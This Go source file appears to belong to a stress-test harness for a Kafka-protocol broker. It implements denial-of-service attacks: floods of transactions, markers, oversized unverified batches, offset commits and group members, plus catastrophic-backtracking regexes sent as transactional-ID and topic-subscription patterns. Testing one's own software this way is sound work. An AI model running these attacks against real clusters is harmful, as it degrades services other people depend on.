package main

import (
	"context"
	"crypto/rand"
	"fmt"
	"io"
	"net"
	"strings"
	"sync"
	"sync/atomic"
	"time"

	"github.com/twmb/franz-go/pkg/kmsg"

	"github.com/gregorhq/gregor/internal/protocol/kafka"
	"github.com/gregorhq/gregor/internal/protocol/record"
)

// This file contains the attacks on transactions and on groups that use the consumer protocol (KIP-848).

const (
	// wideTopic is the topic that these attacks use. It has widePartitions partitions.
	wideTopic      = "wide"
	widePartitions = 500
	// longestTransactionMs is the default of transaction.max.timeout.ms.
	longestTransactionMs = 900_000
)

// transaction is a transactional producer.
type transaction struct {
	id       string
	producer int64
	epoch    int16
}

// newTransaction registers a new transactional id with the given prefix.
func newTransaction(c net.Conn, prefix string) (*transaction, error) {
	id := prefix + rand.Text()
	request := kmsg.NewPtrInitProducerIDRequest()
	request.Version, request.TransactionalID, request.TransactionTimeoutMillis = 4, &id, longestTransactionMs
	response, err := call(c, request)
	if err != nil {
		return nil, err
	}
	r := response.(*kmsg.InitProducerIDResponse)
	if r.ErrorCode != 0 {
		return nil, kafka.ErrorCode(r.ErrorCode)
	}
	return &transaction{id, r.ProducerID, r.ProducerEpoch}, nil
}

// addAllPartitions adds every partition of wideTopic to the transaction.
func (x *transaction) addAllPartitions(c net.Conn) (code int16, err error) {
	request := kmsg.NewPtrAddPartitionsToTxnRequest()
	request.Version, request.TransactionalID, request.ProducerID, request.ProducerEpoch = 3, x.id, x.producer, x.epoch
	request.Topics = []kmsg.AddPartitionsToTxnRequestTopic{{Topic: wideTopic}}
	for p := range int32(widePartitions) {
		request.Topics[0].Partitions = append(request.Topics[0].Partitions, p)
	}
	response, err := call(c, request)
	if err != nil {
		return 0, err
	}
	return response.(*kmsg.AddPartitionsToTxnResponse).Topics[0].Partitions[0].ErrorCode, nil
}

// prepareTransactions creates wideTopic and waits until the node has a transaction coordinator.
func prepareTransactions(ctx context.Context, t *target) error {
	if err := t.createTopic(ctx, wideTopic, widePartitions); err != nil {
		return err
	}
	return awaitCoordinator(ctx, t, transactionCoordinator)
}

// insist is like target.each, but fails unless the node has accepted at least one request. Otherwise an attack with
// malformed requests would pass without any effect. f passes the error codes of its responses to result.
func insist(ctx context.Context, t *target, connections int, f func(c net.Conn, result func(code int16)) error) error {
	var accepted atomic.Bool
	result := func(code int16) { accepted.CompareAndSwap(false, code == 0) }
	if err := t.each(ctx, connections, func(c net.Conn) error { return f(c, result) }); err != nil || accepted.Load() {
		return err
	}
	return fmt.Errorf("%w: the node has rejected all requests", errNoEffect)
}

// eachTransaction calls f with one new transactional id after another, on ten connections, until ctx ends. f returns the
// error code of its last response.
func eachTransaction(ctx context.Context, t *target, prefix string, f func(net.Conn, *transaction) (int16, error)) error {
	if err := prepareTransactions(ctx, t); err != nil {
		return err
	}
	return insist(ctx, t, 10, func(c net.Conn, result func(int16)) error {
		for {
			x, err := newTransaction(c, prefix)
			if err != nil {
				return err
			}
			code, err := f(c, x)
			if err != nil {
				return err
			}
			result(code)
		}
	})
}

func transactionalIDs(ctx context.Context, t *target) error {
	all, matching := kmsg.NewPtrListTransactionsRequest(), kmsg.NewPtrListTransactionsRequest()
	matching.Version, matching.TransactionalIDPattern = 2, kmsg.StringPtr("(x?){500}y")
	go func() { _ = repeat(t, ctx, 2, all) }()
	go func() { _ = repeat(t, ctx, 2, matching) }()
	return eachTransaction(ctx, t, strings.Repeat("x", 900), func(net.Conn, *transaction) (int16, error) { return 0, nil })
}

func openTransactions(ctx context.Context, t *target) error {
	var mu sync.Mutex
	var ids []string
	return eachTransaction(ctx, t, "", func(c net.Conn, x *transaction) (int16, error) {
		code, err := x.addAllPartitions(c)
		mu.Lock()
		ids = append(ids, x.id)
		describe := &kmsg.DescribeTransactionsRequest{TransactionalIDs: ids}
		mu.Unlock()
		if err == nil && len(describe.TransactionalIDs)%20 == 0 {
			_, err = call(c, describe)
		}
		return code, err
	})
}

func manyMarkers(ctx context.Context, t *target) error {
	return eachTransaction(ctx, t, "", func(c net.Conn, x *transaction) (int16, error) {
		if _, err := x.addAllPartitions(c); err != nil {
			return 0, err
		}
		end := kmsg.NewPtrEndTxnRequest()
		end.Version, end.TransactionalID, end.ProducerID, end.ProducerEpoch = 3, x.id, x.producer, x.epoch
		end.Commit = x.producer%2 == 0
		response, err := call(c, end)
		if err != nil {
			return 0, err
		}
		return response.(*kmsg.EndTxnResponse).ErrorCode, nil
	})
}

// unverifiedBatches sends batches for partitions that are not part of the transaction. The leader has to hold each
// batch until the coordinator has answered.
func unverifiedBatches(ctx context.Context, t *target) error {
	if err := prepareTransactions(ctx, t); err != nil {
		return err
	}
	return insist(ctx, t, 100, func(c net.Conn, result func(int16)) error {
		x, err := newTransaction(c, "")
		if err != nil {
			return err
		}
		result(0) // report success now, because the node is expected to reject the batches below
		options := record.DefaultBatchOptions()
		options.Transactional, options.Producer, options.Sequence = true, kafka.Producer{ID: x.producer, Epoch: x.epoch}, 0
		b := record.NewBuilder(options)
		b.Add(time.Now().UnixMilli(), nil, make([]byte, 500<<10))
		request := produce(wideTopic, b.Build())
		request.TransactionID = &x.id
		go func() { _, _ = io.Copy(io.Discard, c) }()
		for encoded := frame(request); ; {
			if _, err := c.Write(encoded); err != nil {
				return err
			}
		}
	})
}

func transactionalOffsets(ctx context.Context, t *target) error {
	if err := awaitCoordinator(ctx, t, groupCoordinator); err != nil {
		return err
	}
	metadata := strings.Repeat("m", 1000)
	return eachTransaction(ctx, t, "", func(c net.Conn, x *transaction) (int16, error) {
		commit := kmsg.NewPtrTxnOffsetCommitRequest() // version 5 adds the group to the transaction (KIP-890)
		commit.Version, commit.TransactionalID, commit.ProducerID, commit.ProducerEpoch = 5, x.id, x.producer, x.epoch
		commit.Group, commit.Topics = x.id, []kmsg.TxnOffsetCommitRequestTopic{{Topic: wideTopic}}
		for p := range int32(widePartitions) {
			commit.Topics[0].Partitions = append(commit.Topics[0].Partitions,
				kmsg.TxnOffsetCommitRequestTopicPartition{Partition: p, Offset: 1, LeaderEpoch: -1, Metadata: &metadata})
		}
		response, err := call(c, commit)
		if err != nil {
			return 0, err
		}
		return response.(*kmsg.TxnOffsetCommitResponse).Topics[0].Partitions[0].ErrorCode, nil
	})
}

// joinConsumerGroup returns the first heartbeat of a new member, without a subscription.
func joinConsumerGroup(group string) *kmsg.ConsumerGroupHeartbeatRequest {
	request := kmsg.NewPtrConsumerGroupHeartbeatRequest()
	request.Version, request.Group, request.MemberID, request.RebalanceTimeoutMillis = 1, group, rand.Text(), 300_000
	request.Topics = []kmsg.ConsumerGroupHeartbeatRequestTopic{}
	return request
}

// heartbeat sends a heartbeat, and passes the error code of the response to result.
func heartbeat(c net.Conn, request *kmsg.ConsumerGroupHeartbeatRequest, result func(int16)) error {
	response, err := call(c, request)
	if err == nil {
		result(response.(*kmsg.ConsumerGroupHeartbeatResponse).ErrorCode)
	}
	return err
}

// consumerMembers adds members to one group, and describes the group again and again.
func consumerMembers(ctx context.Context, t *target) error {
	if err := t.createTopic(ctx, wideTopic, widePartitions); err != nil {
		return err
	}
	if err := awaitCoordinator(ctx, t, groupCoordinator); err != nil {
		return err
	}
	describe := kmsg.NewPtrConsumerGroupDescribeRequest()
	describe.Groups = []string{"crowded"}
	return insist(ctx, t, 10, func(c net.Conn, result func(int16)) error {
		for {
			for range 20 {
				request := joinConsumerGroup("crowded")
				request.SubscribedTopicNames = []string{wideTopic}
				if err := heartbeat(c, request, result); err != nil {
					return err
				}
			}
			if _, err := call(c, describe); err != nil {
				return err
			}
		}
	})
}

// consumerPatterns creates groups that each subscribe with a different regular expression. Matching such an expression
// against a long topic name takes many steps.
func consumerPatterns(ctx context.Context, t *target) error {
	for i := range 200 {
		if err := t.createTopic(ctx, fmt.Sprintf("%s-%d", strings.Repeat("a", 200), i), 1); err != nil {
			return err
		}
	}
	if err := awaitCoordinator(ctx, t, groupCoordinator); err != nil {
		return err
	}
	return insist(ctx, t, 10, func(c net.Conn, result func(int16)) error {
		for i := 0; ; i++ {
			request := joinConsumerGroup(rand.Text())
			pattern := fmt.Sprintf("(a?){%d}a*-.*|%s", []int{1, 100, 1000}[i%3], request.Group)
			request.SubscribedTopicRegex = &pattern
			if err := heartbeat(c, request, result); err != nil {
				return err
			}
		}
	})
}
